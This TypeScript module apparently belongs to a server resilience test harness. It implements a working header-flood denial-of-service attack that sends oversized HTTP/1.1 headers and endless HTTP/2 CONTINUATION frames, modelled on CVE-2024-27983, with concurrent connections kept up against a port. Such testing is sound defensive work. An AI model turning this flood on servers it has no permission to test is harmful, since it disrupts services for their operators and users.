import { type Attack, closed, keepUp, open, pour, times } from '../attack.ts';
import { field, frame, frameTypes, greeting, requestHeaders } from '../http2-bytes.ts';

const line = `x-long: ${'x'.repeat(8000)}\r\n`;
const fields = Buffer.concat([...times(20, (i) => field([`x-${i}`, 'x'.repeat(700)]))]);

/** Sends endless headers, over HTTP/1.1 and in CONTINUATION frames (as in CVE-2024-27983). */
export const largeHeaders: Attack = (port, signal) =>
  keepUp(signal, { tasks: 6, pauseMs: 200 }, async (number) => {
    const socket = open(port, signal);
    if (number % 2 === 0) {
      socket.write('GET / HTTP/1.1\r\nhost: localhost\r\n');
      await pour(
        socket,
        times(200, () => Buffer.from(line)),
      );
    } else {
      socket.write(greeting);
      socket.write(frame(frameTypes.headers, 1, requestHeaders('/')));
      await pour(
        socket,
        times(500, () => frame(frameTypes.continuation, 1, fields)),
      );
    }
    await closed(socket, signal, 1000);
  });
